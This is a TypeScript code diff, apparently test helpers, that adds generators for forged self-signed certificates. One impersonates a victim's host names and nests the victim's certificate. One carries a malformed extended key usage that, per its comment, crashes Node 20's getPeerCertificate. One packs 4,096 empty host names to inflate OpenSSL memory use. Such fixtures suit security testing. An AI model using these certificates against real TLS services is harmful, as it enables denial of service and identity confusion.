@@ -10,7 +10,26 @@ const ALTERNATIVE_NAMES = '2.5.29.17';
  * Returns a self-signed certificate for `keyPem` that has the victim's names, and the victim's
  * certificate in an extension. It has expired, because OpenSSL then reports only that error.
  */
-export async function nestCertificate(victimPem: string, keyPem: string): Promise<string> {
+export function nestCertificate(victimPem: string, keyPem: string): Promise<string> {
+  return selfSign(keyPem, [
+    ...new X509Certificate(victimPem).getExtensions(ALTERNATIVE_NAMES),
+    new Extension('1.2.3.4', false, Buffer.from(`\n${victimPem}\n`)),
+  ]);
+}
+
+/** Its extended key usage crashes `getPeerCertificate` in Node 20. */
+export function forgeLongKeyUsage(keyPem: string): Promise<string> {
+  const value = Buffer.from(`3082025d068202592a${'01'.repeat(600)}`, 'hex');
+  return selfSign(keyPem, [new Extension('2.5.29.37', false, value)]);
+}
+
+/** Has 4,096 empty host names, which take OpenSSL 50 times their size in memory. */
+export function forgeManyNames(keyPem: string): Promise<string> {
+  const value = Buffer.from(`30822000${'8200'.repeat(4_096)}`, 'hex');
+  return selfSign(keyPem, [new Extension(ALTERNATIVE_NAMES, false, value)]);
+}
+
+async function selfSign(keyPem: string, extensions: Extension[]): Promise<string> {
   const pkcs8 = createPrivateKey(keyPem).export({ type: 'pkcs8', format: 'der' });
   const certificate = await X509CertificateGenerator.create({
     subject: 'CN=attacker',
@@ -20,10 +39,7 @@ export async function nestCertificate(victimPem: string, keyPem: string): Promis
     signingAlgorithm: ALGORITHM,
     publicKey: createPublicKey(keyPem).export({ type: 'spki', format: 'der' }),
     signingKey: await webcrypto.subtle.importKey('pkcs8', pkcs8, ALGORITHM, false, ['sign']),
-    extensions: [
-      ...new X509Certificate(victimPem).getExtensions(ALTERNATIVE_NAMES),
-      new Extension('1.2.3.4', false, Buffer.from(`\n${victimPem}\n`)),
-    ],
+    extensions,
   });
   return certificate.toString('pem');
 }
